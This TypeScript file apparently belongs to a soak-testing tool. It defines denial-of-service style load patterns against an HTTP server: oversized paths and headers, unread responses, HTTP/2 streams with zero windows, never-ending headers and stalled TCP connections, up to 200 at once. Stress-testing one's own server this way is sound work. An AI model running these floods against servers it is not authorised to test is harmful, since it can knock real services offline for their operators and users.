import type { EventEmitter } from "node:events";
import { connect as connectTcp } from "node:net";
import { setTimeout as sleep } from "node:timers/promises";
import { connect as connectTls } from "node:tls";
import { streamsWithoutWindow } from "./http2-frames.ts";
import type { Target } from "./target.ts";

export interface Attack {
  readonly name: string;
  /** How many connections attack at the same time. */
  readonly connections: number;
  /** Attacks once over one connection. Resolves when all is sent and was held for a while, or the server has had enough. */
  readonly once: (target: Target, signal: AbortSignal) => Promise<void>;
}

const holdMs = 10_000;
const megabyte = 1_000_000;

/** What `npm run tool -- soak/attacks` sends. A new attack is a new row. */
export const attacks: readonly Attack[] = [
  {
    name: "a path of 80,000 slashes",
    connections: 1,
    once: (target, signal) => sendUnread(target, signal, repeated(get(`/a${"/".repeat(80_000)}b`), megabyte)),
  },
  {
    name: "small requests, answers not read",
    connections: 1,
    once: (target, signal) => sendUnread(target, signal, repeated(get("/"), 20 * megabyte)),
  },
  {
    name: "requests with a header of 200 KB that comes back, answers not read",
    connections: 4,
    once: (target, signal) =>
      sendUnread(target, signal, repeated(get("/", `Audit-Id: ${"x".repeat(200_000)}\r\n`), 20 * megabyte)),
  },
  {
    name: "requests with 40,000 headers, answers not read",
    connections: 4,
    once: (target, signal) => sendUnread(target, signal, repeated(get("/", "a:b\r\n".repeat(40_000)), 20 * megabyte)),
  },
  {
    name: "requests with an unknown expectation, answers not read",
    connections: 1,
    once: (target, signal) => sendUnread(target, signal, repeated(get("/", "Expect: more\r\n"), 20 * megabyte)),
  },
  {
    name: "HTTP/2 streams with 60 KB of headers and a window of zero",
    connections: 38,
    once: (target, signal) => sendUnread(target, signal, streamsWithoutWindow(900, 60_000), "h2"),
  },
  {
    name: "headers that never end",
    connections: 200,
    once: (target, signal) => sendUnread(target, signal, [`GET / HTTP/1.1\r\nX-Long: ${"x".repeat(200_000)}`]),
  },
  {
    name: "connections that never shake hands",
    connections: 200,
    once: async ({ url }, signal) => {
      const { hostname, port } = new URL(url);
      const socket = connectTcp(Number(port), hostname);
      await Promise.race([endOf(socket, signal), sleep(holdMs)]);
      socket.destroy();
    },
  },
];

function get(path: string, headers = ""): string {
  return `GET ${path} HTTP/1.1\r\nHost: x\r\n${headers}\r\n`;
}

/** So many times that it is `length` characters, in blocks that are sent at once. */
function* repeated(text: string, length: number): Generator<string> {
  const block = text.repeat(Math.ceil(64_000 / text.length));
  for (let sent = 0; sent < length; sent += block.length) yield block;
}

/** Sends all parts over one connection as fast as the server takes them, and reads nothing. */
async function sendUnread(
  { url, ca }: Target,
  signal: AbortSignal,
  parts: Iterable<string | Uint8Array>,
  protocol = "http/1.1",
): Promise<void> {
  const { hostname, port } = new URL(url);
  const socket = connectTls({ host: hostname, port: Number(port), ca, ALPNProtocols: [protocol] });
  const over = endOf(socket, signal);
  await Promise.race([new Promise((resolve) => socket.once("secureConnect", resolve)), over]);
  for (const part of parts) {
    if (socket.destroyed || signal.aborted) break;
    if (socket.write(part)) continue;
    const drained = new Promise((resolve) => socket.once("drain", () => resolve("drained")));
    if ((await Promise.race([drained, over, sleep(holdMs)])) !== "drained") break; // the server takes no more
  }
  await Promise.race([over, sleep(holdMs)]);
  socket.destroy();
}

/** Resolves when the connection has ended or the attack is over. Its errors are nobody's business. */
function endOf(connection: Pick<EventEmitter, "on" | "once">, signal: AbortSignal): Promise<void> {
  connection.on("error", () => {});
  return new Promise((resolve) => {
    const end = (): void => {
      signal.removeEventListener("abort", end);
      resolve();
    };
    connection.once("close", end);
    signal.addEventListener("abort", end);
  });
}
